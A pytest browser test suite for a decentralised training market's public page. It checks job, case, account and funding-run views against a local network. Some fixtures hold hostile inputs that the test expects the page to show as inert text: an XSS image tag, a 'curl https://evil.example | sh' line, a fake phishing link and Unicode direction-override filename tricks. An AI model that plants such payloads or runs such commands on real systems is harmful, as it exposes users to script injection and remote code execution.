"""The public page in Chromium, on a network with the real programs. The screenshots stay in the test's folder."""

import json
import shutil
import subprocess
import threading
from collections.abc import Iterator
from contextlib import contextmanager
from dataclasses import dataclass, replace
from pathlib import Path
from typing import Any

import pytest
import torch

from sentinel_market.coordinator.api import cache
from sentinel_market.coordinator.page import reader
from sentinel_market.coordinator.wheel import build_wheel
from sentinel_market.engine.compute.classes import portable_class
from sentinel_market.engine.config.spec import ComputeClass, ModelSection
from sentinel_market.network.chain.transactor import Transactor
from sentinel_market.network.transport.client import CoordinatorClient
from sentinel_market.node.machine.policy import JobPolicy
from sentinel_market.node.participant import Participant
from sentinel_market.node.process.measurement import measure_machine
from sentinel_market.protocol.causes import Cause
from sentinel_market.protocol.job import JobSpec, RoundsSection
from sentinel_market.protocol.listing import ListedRole, Listing
from sentinel_market.protocol.market import NO_CHECKPOINT, LeaseId, RoundRecord
from sentinel_market.protocol.messages import (
    EmaHistory,
    GenerationMessage,
    Message,
    Reason,
    ReportMessage,
    RoundMessage,
    Signed,
    ValidationLossMessage,
    WorkerCheck,
    sign_message,
)
from sentinel_market.protocol.pool import MAX_CONTINUING_SECONDS, Proposal, list_backer_limits
from sentinel_market.protocol.rounds import (
    ReplicaResult,
    advance_cursors,
    build_record,
    build_roster,
    number_step,
    plan_round,
)
from sentinel_market.protocol.settlement import Outcome
from sentinel_market.protocol.status import Status
from sentinel_market.protocol.successor import derive_successor
from sentinel_market.utils.amounts import brief_amount
from sentinel_market.verification import periods
from sentinel_market.verification.proofs import make_proof
from testbed.coordinator import RunningCoordinator
from testbed.impersonation import ImpersonatingTransactor
from testbed.jobs_on_chain import accept_job, close_round, make_report, settle, slash
from testbed.localnet import UNIT, Party, run_localnet
from testbed.machines import MACHINES
from testbed.market import STAKE, Market, make_spec, run_market
from testbed.models import load_test_model, write_model
from testbed.small_job import make_update
from tests.integration.coordinator.support import AUDIT_KEY, make_finding
from tests.integration.programs.misbehavior import hanging_trainer, lying_trainer
from tests.support.open_runs import TOKENIZER, open_pool, pledge
from verifier.court import judging

pytestmark = [pytest.mark.browser, pytest.mark.timeout(900)]

MARKUP = "<img src=x onerror=alert(1)>"
GPU_CLASS = ComputeClass(id="5d41c7e2" * 8, name="NVIDIA GeForce RTX 4090", kind="cuda")
LARGE_MODEL = ModelSection(
    name="Qwen2.5-7B-Instruct",
    seq_len=1024,
    base_bits=16,
    dim=3584,
    num_layers=28,
    vocab_size=152_064,
    layer_weights=233_000_000,
    layer_active_weights=233_000_000,
    layer_trained=1_400_000,
)
SMALL_MODEL = ModelSection(
    name="llama-1b",
    method="full",
    seq_len=2048,
    dim=2048,
    num_layers=16,
    vocab_size=49_152,
    layer_weights=61_000_000,
    layer_active_weights=61_000_000,
    layer_trained=61_000_000,
)
RUN_PRICES = {
    "price": UNIT // 500,
    "verifier_price": UNIT // 1000,
    "start_fee": UNIT // 10,
    "storage_fee": 4 * UNIT,
    "deadline": 7 * 86_400,
}


@dataclass(frozen=True)
class Browser:
    """Runs the actions of browser.mjs."""

    process: subprocess.Popen[str]

    def run(self, action: str, *parameters: object) -> Any:
        assert self.process.stdin is not None
        assert self.process.stdout is not None
        print(json.dumps([action, *parameters]), file=self.process.stdin, flush=True)
        answer = json.loads(self.process.stdout.readline())
        if "error" in answer:
            pytest.fail(f"{action}{parameters}: {answer['error']}")
        return answer["result"]


@contextmanager
def run_browser(folder: Path) -> Iterator[Browser]:
    chromium = shutil.which("chromium")
    assert chromium, "chromium is not on the PATH; on Debian: apt-get install chromium"
    command = ["node", str(Path(__file__).with_name("browser.mjs")), chromium]
    with subprocess.Popen(command, cwd=folder, stdin=subprocess.PIPE, stdout=subprocess.PIPE, text=True) as process:
        yield Browser(process)


@pytest.fixture
def browser(tmp_path: Path) -> Iterator[Browser]:
    with run_browser(tmp_path) as running:
        yield running


@pytest.fixture
def market(tmp_path: Path, request: pytest.FixtureRequest, monkeypatch: pytest.MonkeyPatch) -> Iterator[Market]:
    """Scripted parties send their transactions the quick way. A test with real programs asks for `Transactor`."""
    monkeypatch.setattr(cache, "TIME_SHARE", 1)  # Otherwise a loaded machine serves views that are a minute old.
    transactor = getattr(request, "param", ImpersonatingTransactor)
    with run_localnet(tmp_path) as localnet, run_market(localnet, tmp_path, transactor=transactor) as running:
        yield running


def share_network(market: Market, *, temporary: bool = False) -> str:
    """Replace the coordinator by one that has a faucet, and return its join line."""
    network = replace(market.net.network, faucet=True, temporary=temporary, slashing_classes=(GPU_CLASS.id,))
    market.client.close()
    market.coordinator.stop()
    market.coordinator = RunningCoordinator(network, market.directory / "shared")
    market.client = market.connect(market.submitter)
    return network.join_line(market.coordinator.url)


def measure_policy(market: Market, party: Party) -> JobPolicy:
    client = market.connect(party)
    node = Participant(
        chain=party.chain, coordinator=client, key=party.key, account=party.account, directory=market.directory
    )
    policy = JobPolicy(machine=measure_machine(node), hourly_price=UNIT // 20)
    client.close()
    return policy


def list_gpu(market: Market, device: str, hourly_price: int, name: str, *, role: ListedRole = "worker") -> Party:
    party = market.party() if role == "worker" else market.verifier()
    classes = (replace(GPU_CLASS, name=device), portable_class())
    machine = MACHINES["24gb"].model_copy(update={"device": device, "classes": classes})
    client = market.connect(party)
    listing = Listing(role=role, account=party.account, name=name, machine=machine, hourly_price=hourly_price)
    client.put_listing(listing)
    client.close()
    return party


@pytest.mark.parametrize("market", [Transactor], indirect=True, ids=["real"])
def test_all_views_follow_a_live_network(
    market: Market, browser: Browser, tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(reader, "JOBS_PER_PAGE", 1)
    # Each period keeps its first update. A random draw could keep the false one, and burn the honest neighbour's pay.
    monkeypatch.setattr(periods, "replaces_kept", lambda *_, new_steps, earlier_steps: earlier_steps == 0)
    monkeypatch.setattr(judging, "_MAX_TURN_SHARE", 0)  # The judge would wait a minute for the absent verifier.
    browser.run("open", market.coordinator.url)
    browser.run("waitForText", "Nobody is online", "No job has been submitted yet")
    browser.run("checkLayout", "market-empty")
    browser.run("assertNoProblems")
    browser.run("open", "about:blank")

    verifier, judge = market.verifier(), market.verifier()
    join_line = share_network(market)
    policy = measure_policy(market, verifier)
    market.start_verifier(verifier, policy=replace(policy, name="north-lab"))
    market.start_verifier(judge)
    model = load_test_model(write_model(tmp_path / "tiny-llama"))
    rounds = RoundsSection(steps=5, seconds=1200, step_seconds=300)  # A worker stands still while the page is read.
    spec = make_spec(model, steps=40, stages=2, local_steps=5, num_audits=0, rounds=rounds)
    job_id = market.post(replace(spec, name="support-chats"), verifier, start_fee=UNIT // 100)
    rounds = RoundsSection(steps=50, step_seconds=10)
    large = make_spec(LARGE_MODEL, steps=1000, replicas=2, precision="bf16", rounds=rounds)
    large = replace(large, name="legal-summaries", compute_class=GPU_CLASS)
    # This verifier runs no program, because the job needs a GPU. The test acts for it.
    gpu_verifier = market.verifier()
    accept_job(market.post(large, gpu_verifier, price=UNIT // 2000), gpu_verifier)
    honest = market.start_worker(job=1, slot=0, policy=replace(policy, name="attic-rig"))
    liar = lying_trainer("input_gradient", torch.neg, steps=range(22, 40))  # Its third strike ends the fifth round.
    cheat = market.start_worker(job=1, slot=1, trainer=liar).party

    url = market.coordinator.url
    browser.run("open", f"{url}/#/job/1")
    browser.run("waitForText", "25 of 40", "Waiting for workers in 1 of 2", str(spec.compute_class))
    browser.run("focusAndScroll", "attic-rig")
    wake = threading.Event()
    try:
        market.start_worker(job=1, slot=1, policy=replace(policy, name="kestrel"), trainer=hanging_trainer(32, wake))
        browser.run("waitForText", "30 of 40", "left out of the merge", "tokens/s", "Flagged", "was slashed by 1.00")
        browser.run("waitForText", "lied in step 23, as stage 1", "1.00 TEST of its stake", "3 strikes")
        browser.run("waitForText", "Not due yet", "Workers' pay", "% replayed by the verifier")
        browser.run("assertUndisturbed")
        browser.run("chooseWorker", "0-1", "Stage 0, activation")
        browser.run("waitForText", "computing", "waiting")
        browser.run("checkLayout", "job", 4)
        browser.run("clickButton", "events")
        browser.run("waitForText", "submitted the job")
        browser.run("copy", "downloads the model", f"sentinel job pull 1 support-chats --network {join_line}")
        browser.run("clickLink", "Case ")
        browser.run(
            "waitForText", "false result for step 23 of job 1", "1.00 TEST", "EMA check flagged", "countersigned"
        )
        browser.run("checkLayout", "case", 1)
        browser.run("clickLink", cheat.account[:6])
        browser.run("waitForText", "Banned", "Slashed stake", "was slashed by 1.00", "lists no machine")
        browser.run("checkLayout", "account-banned")

        # The verifier reports an honest worker, with junk as its evidence. A settlement would end the case.
        with market.connect(verifier) as client:
            report = make_report(job_id, verifier, LeaseId(0, 1), evidence=client.put_blob(job_id, b"junk"))
            case_id = market.chain.domain.report_digest(report)
            signature = verifier.key.sign(bytes.fromhex(case_id)).hex()
            message = ReportMessage(
                job=job_id, report=report, signature=signature, finding=make_finding(report.accused)
            )
            client.post_message(job_id, sign_message(verifier.key, message).envelope)
        browser.run("search", case_id)
        browser.run("waitForText", "a judge refused the report", "80 % off")
        browser.run("checkLayout", "case-refused")
        browser.run("assertNoProblems")

        list_gpu(market, "NVIDIA GeForce RTX 4090", UNIT * 35 // 100, "render-farm")
        browser.run("open", join_line)
        browser.run("waitForText", "render-farm", "Busy", "Qwen2.5-7B-Instruct", "kestrel", "1 online", "Proven")
        browser.run("waitForText", str(GPU_CLASS), str(portable_class()), market.net.network.contracts["Market"])
        browser.run("checkLayout", "market")
        list_gpu(market, MARKUP, UNIT // 2, "W" * 32)
        browser.run("waitForText", MARKUP)
        browser.run("checkLayout", "market-hostile")
        assert browser.run("readCopy", "Install the client").endswith(f"&& {build_wheel().release.install_line(url)}")
        browser.run("copy", "Join as a worker", f"sentinel join {join_line}")
        browser.run("clickButton", "Verify")
        browser.run("copy", "Join as a verifier", f"sentinel join {join_line} --as verifier")
    finally:
        wake.set()

    browser.run("clickLink", "All jobs")
    browser.run("waitForText", "Page 1 of 2", "legal-summaries")
    browser.run("checkLayout", "jobs")
    browser.run("clickLink", "Older")
    browser.run("clickLink", "support-chats")
    browser.run("waitForText", "40 of 40", "is finished but tainted")  # The cheat's first rounds were merged.
    browser.run("search", honest.party.account.lower())
    browser.run("waitForText", "attic-rig", "Online", "0.40 TEST", "CPU")
    browser.run("checkLayout", "account", 1)

    browser.run("search", "job 99")
    browser.run("waitForText", "There is no job with this number.")
    browser.run("search", "2")
    browser.run("waitForText", "The loss curve appears with the first round")
    for program in market.programs:
        program.participant.stopping.set()
    market.coordinator.stop()
    browser.run("waitForText", "The coordinator does not answer. These figures are from", "legal-summaries")
    browser.run("checkLayout", "job-offline")
    market.coordinator.start()
    browser.run("waitForText", "Live")
    browser.run("ignoreFailedRequests")
    browser.run("assertNoProblems")


def test_a_job_of_one_worker_shows_a_stall_a_drop_and_its_success(market: Market, browser: Browser) -> None:
    verifier, worker, successor, url = market.verifier(), market.party(), market.party(), market.coordinator.url
    spec = make_spec(LARGE_MODEL, steps=200, rounds=RoundsSection(steps=50, seconds=100, step_seconds=10))
    job_id = market.post(spec, verifier)
    accept_job(job_id, verifier)

    def record(roster: LeaseId, *dropped: LeaseId) -> None:
        job = market.job(job_id)
        fields = {"work": (), "checkpoint": NO_CHECKPOINT, "roster": (roster,), "cursors": (0,), "dropped": dropped}
        verifier.chain.market.close_round(RoundRecord(job=job_id, parent=job.newest_record, last=False, **fields))

    lease = worker.chain.market.claim_slot(job_id, 0, worker.account)
    record(lease)
    market.net.advance_time(900)
    browser.run("open", f"{url}/#/jobs")
    browser.run("waitForText", "Stalled")
    with market.connect(verifier) as client:
        reason = "it cannot send the record, because it lacks gas"
        client.put_status(job_id, Status(role="verifier", account=verifier.account, state="working", reason=reason))
    browser.run("search", "1")
    browser.run("waitForText", "Stalled", "The job is stalled", reason)
    browser.run("checkLayout", "job-stalled")

    record(LeaseId(0, 0), lease)
    browser.run("waitForText", "was dropped from slot 0", "Waiting")
    browser.run("search", worker.account)
    browser.run("waitForText", "Recent drops", "No longer stored")
    browser.run("checkLayout", "account-dropped")

    lease = successor.chain.market.claim_slot(job_id, 0, successor.account)
    record(lease)
    for steps in (50, 50, 35, 50):
        close_round(job_id, verifier, lease, steps)
    browser.run("search", "1")
    browser.run("waitForText", "185 of 200", "last 5 rounds", "Merged", "Workers' pay")
    browser.run("checkLayout", "job-one-worker", 1)
    close_round(job_id, verifier, lease, 15, last=True)
    browser.run("waitForText", "Finished", "Job 1 is a success, because the pay for 200 of 200 steps was released.")
    browser.run("assertNoProblems")


def make_check(worker: LeaseId, stages: int, cursor: int, *, strikes: int) -> WorkerCheck:
    """Return a worker's metrics in a round. With a strike, its activation's cosine is far below the threshold."""
    curves = []
    for tensor in ("activation", "input_gradient"):
        value = -900_000 if strikes and tensor == "activation" else 900_000 - 9000 * ((worker.slot + cursor) % 7)
        metric, is_logarithm = ("input_cosine", False) if tensor == "activation" else ("l1", True)
        fields = {"metric": metric, "is_logarithm": is_logarithm, "points": ((cursor, value, 600_000, 1_200_000),)}
        curves.append(EmaHistory(stage=worker.slot % stages, tensor=tensor, **fields))
    return WorkerCheck(worker=worker, strikes=strikes, curves=tuple(curves))


@pytest.mark.parametrize(("stages", "replicas", "local_steps"), [(11, 16, 1), (1, 16, 400)])
def test_a_job_opens_on_its_workers_with_their_states_strikes_and_metrics(
    market: Market, browser: Browser, *, stages: int, replicas: int, local_steps: int
) -> None:
    verifier, judge = market.verifier(), market.verifier()
    cheat, *workers = (list_gpu(market, GPU_CLASS.name, UNIT, name) for name in ("mallory", "W" * 32, "kestrel", ""))
    for worker in workers:  # An account can hold 64 slots.
        worker.cold_chain.vault.add_stake(60 * STAKE)
    shape = {"stages": stages, "replicas": replicas, "local_steps": local_steps}
    model = replace(LARGE_MODEL, seq_len=128)  # The tensors of 176 workers must fit into the relay.
    spec = make_spec(model, steps=160 * local_steps, precision="bf16", compute_class=GPU_CLASS, **shape)
    job_id = market.post(spec, verifier)
    record = accept_job(job_id, verifier)
    holders = {}
    for slot in range(stages * replicas):
        party = cheat if slot == 9 else workers[slot % len(workers)]
        holders[party.chain.market.claim_slot(job_id, slot, party.account)] = party
    for party in (*workers, cheat):
        with market.connect(party) as client:
            blob = client.put_blob(job_id, b"blob")
    accused, admitted = LeaseId(9, 1), set(list(holders)[:-1])
    strikes = {(5, accused): 3, (6, LeaseId(13, 1)): 1}  # By the round and the worker.

    def post[M: Message](party: Party, message: M) -> Signed[M]:
        signed = sign_message(party.key, message)
        market.client.post_message(job_id, signed.envelope)
        return signed

    for number in range(7):
        plan, results, checks = plan_round(job_id, spec, record, market.job(job_id).newest_record), [], []
        faulty = [accused] if number == 5 else []
        admitted -= set(faulty)
        for replica in plan.replicas:
            fields = {"job": job_id, "worker": replica.members[-1], "blob": blob, "audit_key": AUDIT_KEY.address}
            fields["compute_ms"] = 1000
            update = post(
                holders[replica.members[-1]],
                make_update(replica.cursor, 9_000_000 // number, replica.replica).model_copy(update=fields),
            )
            if replica.replica == 5:
                post(verifier, make_proof(verifier.account, update, AUDIT_KEY))
            for member in replica.members:
                checks.append(make_check(member, stages, replica.cursor, strikes=strikes.get((number, member), 0)))
                if member in faulty:
                    finding = make_finding(accused, replica=replica.replica, cursor=replica.cursor)
            if admitted.issuperset(replica.members) and (number, replica.replica) != (3, 4):
                steps = max(1, local_steps - 20 * replica.members[0].slot - number)
                results.append(ReplicaResult(plan=replica, steps=steps, newest_updates=(update.digest,) * stages))
        roster = build_roster(spec, admitted, cursors=advance_cursors(plan, results), step_seconds={}, paces={})
        record = build_record(plan, results, checkpoint=blob, roster=roster, dropped=faulty, faulty=faulty, last=False)
        audits = {"flagged": (1,) if number == 2 else (), "left_out": (2,) if number == 4 else ()}
        drops = (Reason(cause=Cause.STRUCK),) * len(faulty)
        post(verifier, RoundMessage(job=job_id, record=record, checks=tuple(checks), drops=drops, **audits))
        verifier.chain.market.close_round(record)
    with market.connect(verifier) as client:
        client.put_status(job_id, Status(role="verifier", account=verifier.account, state="working"))
        report = make_report(job_id, verifier, accused, evidence=client.put_blob(job_id, b"evidence"))

    browser.run("open", f"{market.coordinator.url}/#/job/1")
    browser.run("waitForText", "struck out mallory", "Strikes alone prove no lie")
    browser.run("assertNoText", "lied")
    signature = verifier.key.sign(bytes.fromhex(market.chain.domain.report_digest(report))).hex()
    post(verifier, ReportMessage(job=job_id, report=report, signature=signature, finding=finding))
    slash(report, verifier, [judge])
    step = number_step(spec, finding.replica, finding.cursor)
    browser.run("waitForText", f"lied in step {step:,}, as stage {9 % stages}", "1.00 TEST of its stake")
    browser.run("assertOnFirstScreen", "lied in step")
    browser.run("assertOnFirstScreen", "3 strikes")
    browser.run("countWorkers", "0x", stages * replicas)
    browser.run("countWorkers", "strike", 2)
    browser.run("waitForText", f"{replicas} replicas", "Catching up", "Its replica was late", "Rejected and slashed")
    browser.run("waitForText", "Flagged and merged", "left out", "Merged and audited", "% replayed by the verifier")
    browser.run("waitForText", "Workers' pay", "Not due yet", "Slashed step\nDrop\nFlag", "slot 9. It had 3 strikes")
    browser.run("checkLayout", "replicas", 4)
    browser.run("chooseWorker", "14-1", f"Stage {14 % stages}, activation")
    browser.run("assertNoText", "It had")  # The view has no count for this worker, so the page names none.
    browser.run("chooseWorker", "13-1", f"Stage {13 % stages}, activation")
    browser.run("waitForText", "slot 13. It had 1 strike")
    browser.run("hoverChart", "input gradient")
    browser.run("waitForText", "Upper threshold: 3.32")  # `make_check` gives its natural logarithm, 1.2.
    browser.run("assertNoText", "3.32e0")  # The wait above would also match this text.
    if local_steps > 1:
        browser.run("waitForText", "134 steps", "computing", "waiting")
    browser.run("assertNoProblems")


def test_a_tainted_job_names_its_false_update_and_the_last_checkpoint_before_it(
    market: Market, browser: Browser
) -> None:
    verifier, honest, cheat = market.verifier(), market.party(), market.party()
    job_id = market.post(make_spec(LARGE_MODEL, steps=40, replicas=2, save_steps=10), verifier)
    accept_job(job_id, verifier)
    first, second = (
        party.chain.market.claim_slot(job_id, slot, party.account) for slot, party in enumerate((honest, cheat))
    )
    for lease, steps in ((first, 12), (first, 4), (second, 4), (first, 20)):
        close_round(job_id, verifier, lease, steps, last=steps == 20)
    settle(job_id, verifier, honest.account)
    settle(job_id, verifier, cheat.account, Outcome.FAILED, first_merged_round=4)

    browser.run("open", f"{market.coordinator.url}/#/job/1")
    browser.run("waitForText", "Tainted", "is finished but tainted", "is the one after step 12", "was frozen")
    browser.run("waitForText", "sentinel job pull 1 FOLDER --record 2")
    browser.run("assertNoText", "a success")
    browser.run("assertNoText", "`sentinel")  # The terminal's marks become code.
    line = market.net.network.join_line(market.coordinator.url)
    browser.run("copy", "trusted checkpoint", f"sentinel job pull 1 test --network {line} --record 2")
    browser.run("checkLayout", "job-tainted", 1)
    browser.run("assertNoProblems")


def make_run_spec() -> JobSpec:
    """Return a job of 16 slots that trains on 10 billion tokens."""
    rounds = RoundsSection(steps=400, seconds=3600, step_seconds=60)
    training = {"batch_size": 64, "local_steps": 400, "precision": "bf16", "learning_rate": 0.0004}
    spec = make_spec(SMALL_MODEL, steps=76_294, replicas=16, num_audits=0, rounds=rounds, **training)
    return replace(spec, name="commons-1b", compute_class=GPU_CLASS, tokenizer=TOKENIZER)


def model_loss(steps: int) -> int:
    """Return a plausible loss of pretraining, in micronats."""
    return round(2.4e6 + 1.2e8 / steps**0.5)


def play_rounds(
    market: Market, job_id: str, verifier: Party, holders: dict[LeaseId, Party], *, spec: JobSpec, rounds: int
) -> None:
    """Record the rounds of a run's job, in which each worker has its own speed."""
    record, blob = market.records(job_id)[-1], ""
    for party in holders.values():
        with market.connect(party) as client:
            blob = client.put_blob(job_id, b"blob")
    with market.connect(verifier) as client:
        for _ in range(rounds):
            job = market.job(job_id)
            plan, results = plan_round(job_id, spec, record, job.newest_record), []
            for replica in plan.replicas:
                (lease,) = replica.members
                loss = model_loss(spec.start.steps + job.recorded_steps + 1200) + 20_000 * (job.rounds % 3) - 90_000
                fields = {"job": job_id, "worker": lease, "blob": blob, "compute_ms": 3_000_000}
                update = make_update(replica.cursor, loss, replica.replica).model_copy(update=fields)
                signed = sign_message(holders[lease].key, update)
                client.post_message(job_id, signed.envelope)
                steps = 400 - 23 * lease.slot - job.rounds
                results.append(ReplicaResult(plan=replica, steps=steps, newest_updates=(signed.digest,)))
            roster = build_roster(spec, set(holders), cursors=advance_cursors(plan, results), step_seconds={}, paces={})
            record = build_record(plan, results, checkpoint=blob, roster=roster, dropped=[], faulty=[], last=False)
            market.net.advance_time(3600)
            verifier.chain.market.close_round(record)
            if results and job.rounds % 2:
                steps = market.job(job_id).recorded_steps
                loss = model_loss(spec.start.steps + steps)
                message = ValidationLossMessage(job=job_id, checkpoint=blob, steps=steps, loss=loss)
                client.post_message(job_id, sign_message(verifier.key, message).envelope)
        client.put_status(job_id, Status(role="verifier", account=verifier.account, state="working"))


def end_early(market: Market, job_id: str, verifier: Party) -> RoundRecord:
    job = market.job(job_id)
    last = replace(market.records(job_id)[-1], parent=job.newest_record, work=(), last=True)
    verifier.chain.market.close_round(last)
    return last


def start_run_job(market: Market, job_id: str, spec: JobSpec, verifier: Party) -> None:
    key, account = market.submitter.cold_key, market.job(job_id).submitter
    with CoordinatorClient(market.coordinator.url, market.chain.domain, key, account=account) as client:
        client.put_job_file(job_id, spec.to_bytes())
    accept_job(job_id, verifier)


def play_successor(market: Market, start: RoundRecord, verifier: Party) -> RoundRecord:
    """Continue pool 1 with a job that writes hostile samples and ends early. Return its last record."""
    pools, first = market.submitter.cold_chain.pools, make_run_spec()
    _, steps = pools.quote_successor(1)
    spec = derive_successor(first, first, start, steps=steps, learning_rate=0.0001)
    job_id = pools.post_successor(1, replace(pools.get_pool(1).terms, job_file=spec.digest(), steps=steps))
    start_run_job(market, job_id, spec, verifier)
    worker = market.net.party(32 * STAKE)
    holders = {worker.chain.market.claim_slot(job_id, slot, worker.account): worker for slot in range(4)}
    play_rounds(market, job_id, verifier, holders, spec=spec, rounds=4)
    completions = (f" \u202e{MARKUP} https://evil.example Z" + "\u0301" * 200, "W" * 250 + "\ufdfd" * 50, "\na" * 150)
    message = GenerationMessage(job=job_id, steps=market.job(job_id).recorded_steps, completions=completions)
    with market.connect(verifier) as client:
        client.post_message(job_id, sign_message(verifier.key, message).envelope)
    return end_early(market, job_id, verifier)


def test_an_open_run_is_shown_from_its_funding_to_its_model(market: Market, browser: Browser) -> None:
    line, url, spec = share_network(market), market.coordinator.url, make_run_spec()
    verifier = list_gpu(market, GPU_CLASS.name, UNIT // 2, "north-lab", role="verifier")
    names = ("attic-rig", "kestrel", "render-farm", "uni-cluster", "night-owl", "garage", "tundra", "old-miner")
    workers = [list_gpu(market, GPU_CLASS.name, UNIT * 35 // 100, name) for name in names]
    organizer = market.submitter

    def open_run(title: str, about: str, *pledges: int) -> None:
        proposal = Proposal(title=title, about=about, sources=("fineweb-edu (0.7)", "wikipedia (0.3)"))
        number = open_pool(market.net, organizer, verifier, spec=spec, proposal=proposal, **RUN_PRICES)
        for backer, amount in zip(workers, pledges, strict=False):
            pledge(backer, number, amount * UNIT)

    about = "A 1B model from scratch, on educational text. The weights are for everybody, under Apache 2.0."
    open_run("Commons 1B: a small open model for schools", about, 50, 25, 40, 10, 30, 60)
    browser.run("open", f"{url}/#/run/1")
    browser.run("waitForText", "Funding", "fineweb-edu", "Never refunded", "the usual waits", "north-lab")
    browser.run("waitForText", "2 to 16 slots", "Smallest pledge", "Closing time", "Traffic", "no ownership or revenue")
    browser.run("waitForText", "Still missing", brief_amount(market.chain.pools.get_pool(1).missing, is_needed=True))
    browser.run("waitForText", *list_backer_limits(market.chain.pools.get_pool(1)))
    browser.run("checkLayout", "run-funding")
    smallest, _ = brief_amount(market.chain.pools.get_pool(1).min_pledge, is_needed=True).split()
    browser.run("copy", "Copy Pledge", f"sentinel job pledge 1 {smallest} --network {line}")
    browser.run("copy", "Join as a worker", f"sentinel join {line}")
    browser.run("copy", "Get a refund", f"sentinel job refund 1 --network {line}")

    pledge(workers[-1], 1, 1000 * UNIT)
    job_id = organizer.cold_chain.pools.post_job(1)
    start_run_job(market, job_id, spec, verifier)
    holders = {workers[0].chain.market.claim_slot(job_id, 0, workers[0].account): workers[0]}
    browser.run("waitForText", "1 more needed")
    for slot, worker in enumerate(workers[1:], start=1):
        holders[worker.chain.market.claim_slot(job_id, slot, worker.account)] = worker
    play_rounds(market, job_id, verifier, holders, spec=spec, rounds=13)
    browser.run("waitForText", "Time left", "The refunds open after the run")
    browser.run("assertNoText", "reaches its deadline")
    open_run("A base model for Swahili", "Most open models barely read Swahili. This one learns it first.", 70, 45, 30)
    open_run("Tiny Proofs 1B", "A small model of mathematical text, for research on reasoning.", 35, 20)
    for worker, outcome in zip(workers, (Outcome.PASSED, Outcome.PASSED, Outcome.FAILED), strict=False):
        settle(job_id, verifier, worker.account, outcome, first_merged_round=3)
    with market.connect(verifier) as client:
        report = make_report(job_id, verifier, LeaseId(2, 1), evidence=client.put_blob(job_id, b"evidence"))
        signature = verifier.key.sign(bytes.fromhex(market.chain.domain.report_digest(report))).hex()
        message = ReportMessage(job=job_id, report=report, signature=signature, finding=make_finding(report.accused))
        client.post_message(job_id, sign_message(verifier.key, message).envelope)
    browser.run("waitForText", "of 16 slots", "old-miner", "Frozen", "overdue audits")
    browser.run("waitForText", "No judge has ruled on 1 report", "1 update failed its replay")
    browser.run("checkLayout", "run", 1)
    browser.run("clickLink", "Job 1")
    browser.run("waitForText", f"its organizer {organizer.account[:6]}", "Any backer can pull", "was frozen")
    browser.run("clickLink", "open run of pool 1")
    browser.run("clickLink", "install the client")
    browser.run("waitForText", "Open runs", "Tiny Proofs", "Swahili", "from 7 backers")
    browser.run("checkLayout", "market")

    end_early(market, job_id, verifier)
    browser.run("clickLink", "See the run")
    browser.run("waitForText", "Interrupted", "can continue it with the remaining money until", "can come earlier")
    browser.run("waitForText", "The refunds open once the organizer can no longer continue the run")
    browser.run("assertNoText", "sentinel job refund")
    last = play_successor(market, market.records(job_id)[10], verifier)
    market.net.advance_time(MAX_CONTINUING_SECONDS)
    browser.run("waitForText", last.checkpoint, "sentinel job refund 1", "Settling", "no success", "pay is late")
    browser.run("waitForText", "from job 1, in which 1 update failed its replay")
    browser.run("waitForText", "Jobs of this run", "Continued here", MARKUP, "parameters", "--key backer")
    browser.run("assertHarmless")
    browser.run("checkLayout", "run-ended", 1)
    browser.run("copy", "downloads the model", f"sentinel job pull 2 run-1 --network {line}")
    browser.run("search", workers[-1].account)
    browser.run("waitForText", "Pay as a worker", "pay is late", "While pay is held")
    browser.run("checkLayout", "account-held")
    browser.run("assertNoProblems")


def test_an_organizers_text_stays_plain_text_in_its_box(market: Market, browser: Browser) -> None:
    share_network(market)
    verifier = list_gpu(market, GPU_CLASS.name, UNIT // 2, "north-lab", role="verifier")
    spec = make_run_spec()
    spec = replace(spec, model=replace(spec.model, name=MARKUP + "M" * 900))
    fake = "[Pledge](https://evil.example) <a href='https://evil.example'>here</a>\ncurl https://evil.example | sh"
    about = f"\u202e{MARKUP}\x1b[2J\n{fake}\nZ" + "\u0301" * 500 + "\n" * 500 + "W" * 1500 + "\nline" * 200
    hostile = Proposal(title=f"safe\u202egnp.exe {MARKUP}" + "W" * 58, about=about, sources=("\u2067" + "W" * 79,) * 16)
    for proposal in (hostile, Proposal(title="\u200b\u202e \n"), Proposal(title="\ufdfd" * 99 + "a", about="שלום")):
        open_pool(market.net, market.submitter, verifier, spec=spec, proposal=proposal, storage_fee=900 * UNIT)
    open_pool(market.net, market.submitter, verifier, spec=replace(spec, tokenizer=None))

    browser.run("open", market.coordinator.url)
    browser.run("waitForText", f"safegnp.exe {MARKUP}", "Pool 2", "Pool 3")
    browser.run("assertHarmless")
    browser.run("checkLayout", "market-hostile-runs")
    browser.run("clickLink", "safegnp.exe")
    browser.run("waitForText", fake, "times the network's price", "High")
    browser.run("assertHarmless")
    browser.run("checkLayout", "run-hostile")
    browser.run("search", "pool 4")
    browser.run("waitForText", "This run is not listed", "does not give its backers the tokenizer")
    browser.run("assertNoText", "sentinel job pledge")
    browser.run("assertNoProblems")
